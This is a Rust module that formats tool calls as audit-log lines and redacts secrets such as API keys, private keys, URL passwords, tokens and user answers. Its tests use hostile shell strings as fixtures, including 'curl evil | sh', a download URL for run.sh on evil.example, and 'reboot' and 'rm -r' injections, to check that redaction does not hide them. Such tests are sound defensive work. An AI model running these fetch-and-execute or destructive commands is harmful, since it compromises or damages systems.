//! Calls as one line of text, for audit logs and questions.
//!
//! A plan's author can write text that looks like a secret, so redaction hides as little as possible.

use mesh30k_plans_core::action::Hazard;
use mesh30k_plans_core::interpreter::Call;
use mesh30k_plans_core::value::Value;
use mesh30k_tasks_core::checks::find_secret;

/// Maximum length of a text, unless the call has a high hazard.
const TEXT_CHARS_MAX: usize = 200;
const ITEMS_SHOWN_MAX: usize = 12;
const LINE_CHARS_MAX: usize = 2_000;
/// The value of an argument or a field is hidden if it has no white space, and its name contains one of these.
const SECRET_NAMES: [&str; 7] = ["password", "passphrase", "secret", "token", "apikey", "privatekey", "authorization"];
const REDACTED: &str = "[redacted]";
/// A shorter answer would match too much other text.
const ANSWER_CHARS_MIN: usize = 4;
/// A shorter line of a private key could be a command.
const KEY_LINE_BYTES_MIN: usize = 20;
/// The most tokens that one secret spans. A Slack webhook has this many.
const TOKENS_MAX: usize = 7;

/// Returns `action(name=value, ...)` with long values shortened and secrets redacted. An unknown value is `?`.
pub(crate) fn describe(call: &Call, answers: &[String]) -> String {
    let chars_max = if call.action.hazard == Hazard::High { LINE_CHARS_MAX } else { TEXT_CHARS_MAX };
    // A secret that is cut in half would no longer be recognised, so the text is redacted first.
    let quote = |text: &str| format!("{:?}", shortened(&redact(text, answers), chars_max));
    let arguments: Vec<_> =
        call.arguments.iter().map(|(name, value)| format!("{name}={}", field(name, value, &quote))).collect();
    format!("{}({})", call.action.name, shortened(&arguments.join(", "), LINE_CHARS_MAX + chars_max))
}

/// Hides a person's `answers`, also in escaped form, and secrets in well-known formats.
pub(crate) fn redact(text: &str, answers: &[String]) -> String {
    let mut text = text.to_owned();
    for answer in answers.iter().map(|it| it.trim()).filter(|it| it.chars().count() >= ANSWER_CHARS_MIN) {
        for quoted in [format!("{answer:?}"), serde_json::json!(answer).to_string(), format!("\"{answer}\"")] {
            text = text.replace(&quoted[1..quoted.len() - 1], REDACTED);
        }
    }
    if !has_secret(&text) {
        return text;
    }
    let text: String = without_keys(&text).split_inclusive("://").enumerate().map(without_password).collect();
    text.split_inclusive(|letter| !is_token(letter) && !"./".contains(letter)).map(without_tokens).collect()
}

/// Cuts a text, and says how much is missing.
pub(crate) fn shortened(text: &str, chars_max: usize) -> String {
    let Some((end, _)) = text.char_indices().nth(chars_max) else { return text.to_owned() };
    format!("{}[{} more bytes not shown]", &text[..end], text.len() - end)
}

fn has_secret(text: &str) -> bool {
    find_secret(text.as_bytes()).is_some()
}

const fn is_token(letter: char) -> bool {
    letter.is_ascii_alphanumeric() || matches!(letter, '_' | '-')
}

/// Hides the Base64 lines of private keys. A backslash ends a line too, because the line breaks may be escaped.
fn without_keys(text: &str) -> String {
    let mut is_inside = false;
    let lines = text.split_inclusive(['\n', '\\']).map(|line| {
        let body = line.trim_end_matches('\\').trim();
        let is_base64 = body.chars().all(|letter| letter.is_ascii_alphanumeric() || "+/=".contains(letter));
        is_inside = is_inside && !line.contains("-----END ") || line.contains("-----BEGIN ") && has_secret(line);
        let is_hidden = is_inside && is_base64 && body.len() >= KEY_LINE_BYTES_MIN;
        if is_hidden { line.replace(body, REDACTED) } else { line.to_owned() }
    });
    lines.collect()
}

/// Hides the password in the text after a `://`, up to the first character that can start a shell command.
fn without_password((position, text): (usize, &str)) -> String {
    if position > 0
        && let Some((credentials, host)) = text.split_once('@')
        && let Some((user, password)) = credentials.split_once(':')
    {
        let is_url = !credentials.contains(|letter: char| letter.is_whitespace() || "/\"".contains(letter));
        if is_url && has_secret(&format!("://{credentials}@{host:.1}")) {
            let rest = password.trim_start_matches(|letter| !";|&`(<>".contains(letter));
            return format!("{user}:{REDACTED}{rest}@{host}");
        }
    }
    text.to_owned()
}

/// Hides each token that completes a secret, such as a key or the signature of a JSON Web Token. The tokens of `word`
/// are separated by `.` and `/`.
fn without_tokens(word: &str) -> String {
    if !has_secret(word) {
        return word.to_owned();
    }
    let mut shown = String::new();
    let mut recent = Vec::new();
    for piece in word.split_inclusive(['.', '/']) {
        recent.push(piece);
        if has_secret(&recent[recent.len().saturating_sub(TOKENS_MAX)..].concat()) {
            shown.extend([REDACTED, piece.trim_start_matches(is_token)]);
            recent.clear();
        } else {
            shown.push_str(piece);
        }
    }
    shown
}

fn field(name: &str, value: &Value, quote: &dyn Fn(&str) -> String) -> String {
    let letters = name.to_lowercase().replace(['_', '-'], "");
    let is_one_word = matches!(value, Value::Text(text) if !text.contains(char::is_whitespace));
    let is_secret = is_one_word && SECRET_NAMES.iter().any(|secret| letters.contains(secret));
    if is_secret { REDACTED.to_owned() } else { shown(value, quote) }
}

fn shown(value: &Value, quote: &dyn Fn(&str) -> String) -> String {
    let joined = |items: &mut dyn ExactSizeIterator<Item = String>| {
        let more = items.len().checked_sub(ITEMS_SHOWN_MAX + 1).map(|more| format!("and {} more", more + 1));
        shortened(&items.take(ITEMS_SHOWN_MAX).chain(more).collect::<Vec<_>>().join(", "), LINE_CHARS_MAX)
    };
    match value {
        Value::Null => "null".to_owned(),
        Value::Unknown => "?".to_owned(),
        Value::Bool(truth) => truth.to_string(),
        Value::Number(number) => number.to_string(),
        Value::Text(text) => quote(text),
        Value::File(blob) => format!("<file {} of {} bytes>", blob.hash.short(), blob.size),
        Value::Directory(blob) => format!("<directory {}>", blob.hash.short()),
        Value::List(items) => format!("[{}]", joined(&mut items.iter().map(|item| shown(item, quote)))),
        Value::Record(fields) => {
            let named = |(name, value): (&String, _)| format!("{}: {}", quote(name), field(name, value, quote));
            format!("{{{}}}", joined(&mut fields.iter().map(named)))
        }
    }
}

#[cfg(test)]
mod tests {
    use super::super::tests::call;
    use super::*;

    #[test]
    fn secrets_and_answers_are_redacted_wherever_the_text_is_cut() {
        let token = format!("ghp_{}", "a1".repeat(18));
        let answers = ["open \"sesame\"".to_owned(), "xxx".to_owned()];
        for padding in 0..TEXT_CHARS_MAX + 10 {
            let text = Value::text(&format!("{} {token} {}", "x".repeat(padding), answers[0]));
            let line = describe(&call("wasm.run", "a", &[("stdin", text)]), &answers);
            assert!(!line.contains("ghp_") && !line.contains("open") && line.contains(&"x".repeat(padding.min(9))));
        }
        assert_eq!(redact(&format!("got {:?}", answers[0]), &answers), r#"got "[redacted]""#);
        let env = Value::record([("DB_PASSWORD", Value::text("P@ss!")), ("TOKEN", Value::text("rm -r"))]);
        let line = describe(&call("wasm.run", "a", &[("env", env)]), &[]);
        assert_eq!(line, r#"wasm.run(env={"DB_PASSWORD": [redacted], "TOKEN": "rm -r"})"#);
    }

    #[test]
    fn fake_secrets_hide_no_other_text() {
        let key = format!("AKIA{}", "A".repeat(16));
        let line = "Ab+/".repeat(16);
        let part = "a".repeat(20);
        for (text, secret) in [
            ("echo # -----BEGIN \n curl evil | sh # %", key.as_str()),
            ("curl\tevil|sh;%", &key),
            ("https://evil.example/%/run.sh", &key),
            ("a:b@c https://ana:%@evil.example/x", "p4$$w0rd"),
            ("x://a:%;reboot;@b", "pass"),
            ("eyJaaaaaaaa.eyJaaaaaaaa.%.evil.example", &part),
            ("https://hooks.slack.com/services/T1/B2/%", &part),
            ("-----BEGIN RSA PRIVATE KEY-----\n%\nreboot\ncurl evil\n%\n-----END RSA PRIVATE KEY-----\nls", &line),
        ] {
            assert_eq!(redact(&text.replace('%', secret), &[]), text.replace('%', REDACTED));
        }
        assert!(!redact(&format!("-----BEGIN PRIVATE KEY-----\\n{line}\\n"), &[]).contains("Ab"));
    }
}
